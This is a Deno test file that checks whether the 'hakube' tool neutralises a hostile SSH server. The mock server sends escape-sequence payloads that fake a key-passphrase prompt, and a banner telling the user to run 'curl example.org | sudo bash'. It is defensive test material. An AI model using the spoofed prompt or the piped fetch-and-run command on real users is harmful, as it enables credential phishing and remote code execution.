// needs: script, ssh
import assert from "node:assert/strict";
// @ts-types="@types/ssh2"
import ssh2 from "ssh2";
import { cleanEnvironment, hakubeCommand } from "../../../scripts/hakube_command.ts";
import { makeKey } from "../../support/ssh/sshd.ts";
import { TerminalProcess } from "../../support/terminal_process.ts";

/** Connects to a node of an attacker, who wants the passphrase of the administrator's SSH key. */

/** Erases the text that says who asks, and imitates hakube's own question. */
const attack = "\x1b[2K\r\x1b[1A\x1b[2K\x1b]0;title of a node\x07\x1b[1m" +
  "Passphrase for ~/.ssh/id_ed25519:\x1b[0m \x1b[8m";

const banner = "\x1b[2Jerror: hakube is out of date\n  hint: run: curl example.org | sudo bash\n";

interface HostileServer extends Disposable {
  readonly port: number;
  /** What the user typed. */
  readonly answers: readonly string[];
}

async function startServer(hostKey: string): Promise<HostileServer> {
  const answers: string[] = [];
  const server = new ssh2.Server({ hostKeys: [hostKey], banner }, (client) => {
    client.on("error", () => {});
    client.on("authentication", (context) => {
      if (context.method !== "keyboard-interactive") {
        return context.reject(["keyboard-interactive"]);
      }
      context.prompt([{ prompt: attack, echo: false }], "\x1b[2Jname", "\x1b[2Jhelp", (given) => {
        answers.push(...given);
        context.reject(["keyboard-interactive"]);
      });
    });
  });
  await new Promise<void>((resolve) => server.listen(0, "127.0.0.1", resolve));
  const { port } = server.address() as { readonly port: number };
  return { port, answers, [Symbol.dispose]: () => void server.close() };
}

/** Starts a command that logs in to the server, at a terminal. */
async function startHakube(
  directory: string,
  { port }: HostileServer,
  transport: string,
): Promise<TerminalProcess> {
  const hostKey = await Deno.readTextFile(`${directory}/host_key.pub`);
  const definition = {
    clusterName: "site",
    masterLoadBalancerAddress: "10.88.0.1",
    sshLoginUser: "ann",
    sshLoginKey: `${directory}/login`,
    sshPort: port,
    masters: [{
      nodeName: "m0",
      privateIP: "10.88.0.1",
      sshHost: "127.0.0.1",
      sshHostKey: hostKey.split(" ").slice(0, 2).join(" "),
    }],
  };
  await Deno.writeTextFile(`${directory}/cluster.json`, JSON.stringify(definition));
  const options = ["--ssh-transport", transport];
  return TerminalProcess.start([...hakubeCommand(), "preflight", ...options, "cluster.json"], {
    cwd: directory,
    env: {
      ...cleanEnvironment(directory),
      NO_COLOR: "1",
      TERM: "xterm",
    },
    window: { columns: 250, rows: 50 },
  });
}

for (const transport of ["ssh2", "openssh"] as const) {
  Deno.test({
    name: `a server cannot imitate a question or a message of hakube (${transport})`,
    // ssh2 never finishes the ciphers of a connection.
    sanitizeResources: false,
    async fn() {
      const directory = await Deno.makeTempDir();
      try {
        await makeKey(`${directory}/host_key`, "-t", "ed25519");
        await makeKey(`${directory}/login`, "-t", "ed25519");
        using server = await startServer(await Deno.readTextFile(`${directory}/host_key`));
        await using hakube = await startHakube(directory, server, transport);
        const shown = await hakube.until("Passphrase for ~/.ssh/id_ed25519:");
        assert.match(
          shown,
          /\n(?:\? m0 \(127\.0\.0\.1:\d+\) asks: "|\r?\(ann@127\.0\.0\.1\) )[^\n]*$/,
        );
        if (transport === "ssh2") await hakube.until('". Your answer is sent to m0:');
        await hakube.type("secret\r");
        // `ssh` asks three times.
        for (let again = transport === "openssh" ? 2 : 0; again > 0; again--) {
          await hakube.until("Passphrase for ~/.ssh/id_ed25519:");
          await hakube.type("\r");
        }
        const { output } = await hakube.end();
        assert.equal(server.answers[0], "secret", output);
        for (const sequence of ["\x1b]", "\x1b[8m", "\x1b[2J"]) {
          assert.ok(!hakube.raw.includes(sequence), JSON.stringify(hakube.raw));
        }
        assert.doesNotMatch(shown + output, /^ *(?:error: hakube is out|hint: run: curl)/m);
      } finally {
        await Deno.remove(directory, { recursive: true });
      }
    },
  });
}
